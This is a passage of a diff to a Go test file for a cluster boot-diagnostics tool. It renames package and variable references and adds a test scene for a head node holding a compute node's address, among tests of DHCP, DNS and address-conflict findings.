-	{rule: "head-has-device-address", state: nodestate.Up, facts: warning(finding.HeadHasDeviceAddress.New("head 'h2' has the address 10.31.0.5, which belongs to switch 'sw1'. DHCP does not give out this address", finding.Subjects{"head": "h2", "address": "10.31.0.5", "device": "switch 'sw1'"}))},
-	{rule: "node-address-conflict", state: nodestate.Up, selected: []string{"node001"}, facts: warning(finding.NodeAddressConflict.New("h1: several machines answer for the address 10.30.0.1 of node 'node001': 52:54:00:00:00:01, 52:54:00:00:00:99", finding.Subjects{"address": "10.30.0.1", "name": "node001", "macs": "52:54:00:00:00:01, 52:54:00:00:00:99"}))},
-	{rule: "head-address-conflict", state: nodestate.Up, facts: warning(finding.HeadAddressConflict.New("h1: another machine answers for the address 10.30.255.254 of head 'h1': 52:54:00:00:00:99", finding.Subjects{"address": "10.30.255.254", "head": "h1", "macs": "52:54:00:00:00:99"}))},
-	{rule: "head-netmask", state: nodestate.Up, facts: warning(finding.HeadNetmask.New("head 'h1' has the address 10.30.255.254/8, but network 'cluster' is 10.30.0.0/16. Nodes boot", finding.Subjects{"head": "h1", "address": "10.30.255.254/8", "network": "cluster", "prefix": "10.30.0.0/16"}))},
-	{rule: "kernel-limit", state: nodestate.Up, facts: lowLimit},
-	{rule: "router-not-managed", state: nodestate.Up, facts: warning(finding.RouterNotManaged.New("h1: router on eth0: the IPv6 router fe80::1 advertises without the managed flag", finding.Subjects{"router": "fe80::1"}))},
-	{rule: "dns-forwarder", state: nodestate.Up, facts: warning(finding.DNSForwarder.New("h1: the DNS forwarder 10.30.255.1 does not answer", finding.Subjects{"server": "10.30.255.1"}))},
-	{rule: "pool-full", state: nodestate.Up, facts: warning(finding.PoolFull.New("every address of the DHCP range 10.30.128.1-10.30.128.9 of network 'cluster' is leased: machines that are not in the inventory cannot boot", finding.Subjects{"range": "10.30.128.1-10.30.128.9", "network": "cluster"}))},
-	{rule: "warning", state: nodestate.Up, facts: warning(finding.EndingWith(finding.New("warning", "the credential of 'eva' expires at 2026-01-20", nil), "luna cluster credential eva"))},
+	{rule: "head-has-node-address", state: state.Up, facts: warning(finding.HeadHasNodeAddress.New("head 'h2' has the address 10.30.0.1, which belongs to node 'node001'. DHCP does not give out this address", finding.Subjects{"head": "h2", "address": "10.30.0.1", "name": "node001"}))},
+	{rule: "head-has-device-address", state: state.Up, facts: warning(finding.HeadHasDeviceAddress.New("head 'h2' has the address 10.31.0.5, which belongs to switch 'sw1'. DHCP does not give out this address", finding.Subjects{"head": "h2", "address": "10.31.0.5", "device": "switch 'sw1'"}))},
+	{rule: "node-address-conflict", state: state.Up, selected: []string{"node001"}, facts: warning(finding.NodeAddressConflict.New("h1: several machines answer for the address 10.30.0.1 of node 'node001': 52:54:00:00:00:01, 52:54:00:00:00:99", finding.Subjects{"address": "10.30.0.1", "name": "node001", "macs": "52:54:00:00:00:01, 52:54:00:00:00:99"}))},
+	{rule: "head-address-conflict", state: state.Up, facts: warning(finding.HeadAddressConflict.New("h1: another machine answers for the address 10.30.255.254 of head 'h1': 52:54:00:00:00:99", finding.Subjects{"address": "10.30.255.254", "head": "h1", "macs": "52:54:00:00:00:99"}))},
+	{rule: "head-netmask", state: state.Up, facts: warning(finding.HeadNetmask.New("head 'h1' has the address 10.30.255.254/8, but network 'cluster' is 10.30.0.0/16. Nodes boot", finding.Subjects{"head": "h1", "address": "10.30.255.254/8", "network": "cluster", "prefix": "10.30.0.0/16"}))},
+	{rule: "kernel-limit", state: state.Up, facts: lowLimit},
+	{rule: "router-not-managed", state: state.Up, facts: warning(finding.RouterNotManaged.New("h1: router on eth0: the IPv6 router fe80::1 advertises without the managed flag", finding.Subjects{"router": "fe80::1"}))},
+	{rule: "dns-forwarder", state: state.Up, facts: warning(finding.DNSForwarder.New("h1: the DNS forwarder 10.30.255.1 does not answer", finding.Subjects{"server": "10.30.255.1"}))},
+	{rule: "pool-full", state: state.Up, facts: warning(finding.PoolFull.New("every address of the DHCP range 10.30.128.1-10.30.128.9 of network 'cluster' is leased: machines that are not in the inventory cannot boot", finding.Subjects{"range": "10.30.128.1-10.30.128.9", "network": "cluster"}))},
+	{rule: "warning", state: state.Up, facts: warning(finding.EndingWith(finding.New("warning", "the credential of 'eva' expires at 2026-01-20", nil), "luna cluster credential eva"))},
 }
 
 // findings returns the findings for a scene as text.
@@ -353,23 +353,23 @@ func (c scene) findings(t *testing.T) []api.Finding {
 	if c.facts != nil {
 		c.facts(&s.facts)
 	}
-	state := nodestate.NodeState{State: c.state, Since: now.Add(-12 * time.Minute), Boots: 4, Version: "0123456789abcdef", Outdated: c.rule == "old-version"}
-	if state.Outdated {
-		state.Wanted = "fedcba9876543210"
+	nodeState := state.NodeState{State: c.state, Since: now.Add(-12 * time.Minute), Boots: 4, Version: "0123456789abcdef", Outdated: c.rule == "old-version"}
+	if nodeState.Outdated {
+		nodeState.Wanted = "fedcba9876543210"
 	}
-	if state.State == "" {
-		state.State = nodestate.Stalled
+	if nodeState.State == "" {
+		nodeState.State = state.Stalled
 	}
 	if len(c.reports) > 0 {
-		state.Stage = c.reports[len(c.reports)-1].Stage
-		state.Netboot = boothistory.Netboot(&c.reports[len(c.reports)-1])
-	} else if c.state == nodestate.New {
-		state.Since = time.Time{}
+		nodeState.Stage = c.reports[len(c.reports)-1].Stage
+		nodeState.Netboot = history.Netboot(&c.reports[len(c.reports)-1])
+	} else if c.state == state.New {
+		nodeState.Since = time.Time{}
 	}
-	return s.explain(state, c.selected...)
+	return s.explain(nodeState, c.selected...)
 }
 
-var startedMemtest = []inventory.Status{{Stage: inventory.StageRequest, Message: boothistory.NetbootMessage(&inventory.Netboot{Name: "memtest"})}}
+var startedMemtest = []inventory.Status{{Stage: inventory.StageRequest, Message: history.NetbootMessage(&inventory.Netboot{Name: "memtest"})}}
 
 // TestRules verifies that each rule applies in its scene, and compares the texts with testdata/findings.txt.
 func TestRules(t *testing.T) {
@@ -422,7 +422,7 @@ func writeFinding(b *strings.Builder, f api.Finding) {
 // After a restart by an administrator, a node is booting before its first request.
 func TestSymptomWithoutStage(t *testing.T) {
 	var n node
-	if n.state.State = nodestate.Booting; n.symptom() != "is booting" {
+	if n.state.State = state.Booting; n.symptom() != "is booting" {
 		t.Errorf("the node %s", n.symptom())
 	}
 }
